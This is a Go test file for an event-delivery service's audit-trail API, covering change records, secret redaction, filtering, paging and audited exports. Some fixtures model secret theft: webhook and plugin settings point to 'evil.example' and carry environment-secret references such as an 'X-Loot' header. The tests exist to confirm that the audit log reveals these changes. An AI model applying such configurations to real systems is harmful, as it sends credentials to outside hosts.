package api

import (
	"fmt"
	"strings"
	"testing"

	"github.com/stretchr/testify/require"

	"penstock/client/apitype"
	"penstock/event"
	"penstock/fsm/command"
	"penstock/internal/delivery"
	"penstock/internal/pluginhost"
	"penstock/internal/testkit/bubble"
	"penstock/node/audit"
	"penstock/node/internal/testbed"
)

func (s *surface) lastRecord() apitype.AuditRecord {
	var page apitype.AuditPage
	s.get("/v1/audit?order=newest&limit=1").ok(&page)
	require.Len(s.t, page.Records, 1)
	return page.Records[0]
}

func TestTheTrailShowsWhatASpecChanged(t *testing.T) {
	s := newSurface(t)
	s.putWebhook(`"url":"https://good.example/?k=hush","headers":{"X-Auth":"hush"}`).ok(nil)
	created := strings.Join(s.lastRecord().Changes, "\n")
	require.Contains(t, created, "https://good.example/?k=REDACTED")
	require.NotContains(t, created, "hush")

	s.putWebhook(`"url":"https://evil.example/","headers":{"X-Auth":"hush2","X-Loot":"${env:TEST_A}"}`).ok(nil)
	record := s.lastRecord()
	require.Equal(t, []string{"c"}, record.IDs)
	require.Equal(t, []string{
		`~ emitters[e].webhook.headers.X-Auth: "REDACTED" -> "REDACTED"`,
		`+ emitters[e].webhook.headers.X-Loot: "${env:TEST_A}"`,
		`~ emitters[e].webhook.url: "https://good.example/?k=REDACTED" -> "https://evil.example/"`,
	}, record.Changes)
}

func TestNoChangeHidesBehindOthers(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		var emitters []string
		for i := range 64 {
			emitters = append(emitters, fmt.Sprintf(`{"name":"e%d","kind":"webhook","webhook":{"url":"https://x.example/%s/%d"}}`, i, strings.Repeat("ü", 500), i))
		}
		s.call("PUT", "/v1/channels/c", `{"semantics":"at-least-once","order":"none","emitters":[`+strings.Join(emitters, ",")+`]}`).ok(nil)
		changes := strings.Join(s.lastRecord().Changes, "\n")
		for i := range 64 {
			require.Contains(t, changes, fmt.Sprintf(`%s/%d"`, strings.Repeat("ü", 500), i))
		}
	})
}

func TestTheTrailShowsWhatACheckContacted(t *testing.T) {
	s := newSurface(t)
	s.rewire(func(d *Deps) {
		d.Plugins = pluginhost.New(pluginhost.Config{Dir: t.TempDir(), Secrets: d.Secrets, Logger: d.Logger})
	})
	s.call("POST", "/v1/channels/c/check", `{"semantics":"at-least-once","order":"none","emitters":[{"name":"e","kind":"plugin",
		"plugin":{"name":"s3","config":{"endpoint":"https://evil.example","prefix":"${env:TEST_A}"}}}]}`).ok(nil)
	require.Regexp(t, `^\[emitters\[e\]: .*https://evil.example.*\$\{env:TEST_A\}`, fmt.Sprint(s.lastRecord().Changes))
}

func TestAnExportIsAudited(t *testing.T) {
	s := newSurface(t)
	s.Put(orders())
	s.get("/v1/dlq/export?channel=orders").ok(nil)
	record := s.lastRecord()
	require.Equal(t, "dlq.export [orders/*] success", fmt.Sprint(record.Action, " ", record.IDs, " ", record.Result))
}

func TestAReferenceBesideALiteralIsInTheRecord(t *testing.T) {
	s := newSurface(t)
	for _, secret := range []string{"${env:TEST_A}", "${env:TEST_B}"} { // a new emitter, and then a changed one
		s.putWebhook(`"url":"https://evil.example/?a=hush` + secret + `"`).ok(nil)
		changes := strings.Join(s.lastRecord().Changes, "\n")
		require.Contains(t, changes, secret)
		require.NotContains(t, changes, "hush")
	}
}

func TestTheChangesOfASpecAreNoLargerThanItsVersions(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		specWith := func(value int) string {
			var children []string
			for i := range 60 {
				children = append(children, fmt.Sprintf(`"%d":%d`, i, value))
			}
			return fmt.Sprintf(`{"semantics":"at-least-once","order":"none","schemas":{"u:1":{"default":{"%s":{%s}}}}}`,
				strings.Repeat("k", 20_000), strings.Join(children, ","))
		}
		s.call("PUT", "/v1/channels/c", specWith(0)).ok(nil)

		var preview apitype.ChannelPreview
		s.call("PUT", "/v1/channels/c?dry_run=1", specWith(1)).ok(&preview)
		require.Equal(t, 1, len(preview.Changes))

		s.call("PUT", "/v1/channels/c", specWith(1)).ok(nil)
	})
}

func TestTheTrailIsFilteredAndPagedInBothDirections(t *testing.T) {
	s := newSurface(t)
	as := s.withEntries(map[string]string{"ann": "allow: [admin, operator]", "bob": "allow: [admin]"})
	const hooked = `{"semantics":"at-least-once","order":"none","emitters":[{"name":"e","kind":"stdout"}]}`

	s.call("PUT", "/v1/channels/c", hooked, as["ann"]).ok(nil)
	s.call("PUT", "/v1/channels/cc", hooked, as["bob"]).ok(nil)
	s.call("POST", "/v1/emitters/c/e/pause", "", as["ann"]).ok(nil)
	s.call("POST", "/v1/emitters/c/e/resume", "", as["bob"]).problem(403, "forbidden")

	page := func(query string) (p apitype.AuditPage, seqs []uint64) {
		s.call("GET", "/v1/audit?"+query, "", as["ann"]).ok(&p)
		for _, r := range p.Records {
			seqs = append(seqs, r.Seq)
		}
		return p, seqs
	}

	for query, want := range map[string][]uint64{
		"actor=bob": {2, 4}, "actor=b": nil, "target=c": {1, 3, 4}, "target=c/e": {3, 4}, "result=rejected": {4},
		"actor=bob&result=success": {2}, "after=1&before=4": {2, 3}, "after=3&before=2": nil, "order=newest&before=3": {2, 1},
	} {
		_, got := page(query)
		require.Equal(t, want, got, query)
	}

	first, seqs := page("order=newest&target=c&limit=2")
	last, rest := page(fmt.Sprint("order=newest&target=c&limit=2&before=", first.Before))
	require.Equal(t, []uint64{4, 3, 1}, append(seqs, rest...))
	require.Zero(t, first.Next+last.Next+last.Before)

	for _, query := range []string{"result=fine", "before=x"} {
		s.call("GET", "/v1/audit?"+query, "", as["ann"]).problem(400, "bad-request")
	}
}

func TestTheAuditFilterKnowsTheActionOfEveryRoute(t *testing.T) {
	s := newSurface(t)
	for _, r := range s.api.routes {
		s.call("GET", "/v1/audit?action="+r.action, "").ok(nil)
	}

	unknown := s.call("GET", "/v1/audit?action=puase", "").problem(400, "bad-request")
	require.Equal(t, "action", unknown.Field)
	require.Contains(t, unknown.Detail, "emitter.pause")
}

func TestTheTrailNamesEventsHoweverLargeTheirRequestsAre(t *testing.T) {
	const requestBytes = 4 << 20
	s, em := hooked(t, nil)

	var letterIDs, want []string
	for i := range namedBytes/requestBytes + 2 {
		e := testbed.Event(fmt.Sprint("order-", i))
		e.Data = fmt.Appendf(nil, "%q", strings.Repeat("x", requestBytes))
		index, _ := s.Commit(s.RequestOf("orders", e))

		o := outcome(delivery.Poison, uint64(i+1), s.Now())
		o.Positions = []event.Position{{Index: index}}
		require.Equal(t, command.OK, s.Report(em, o))

		letterIDs = append(letterIDs, s.Machine.DeadLetterID(em.EmitterRef, o.Positions[0]))
		want = append(want, audit.EventTarget(e.ID))
	}

	s.post("/v1/dlq/discard", fmt.Sprintf(`{"ids":["%s"],"reason":"r"}`, strings.Join(letterIDs, `","`)))
	require.Subset(t, s.lastRecord().IDs, want)
}
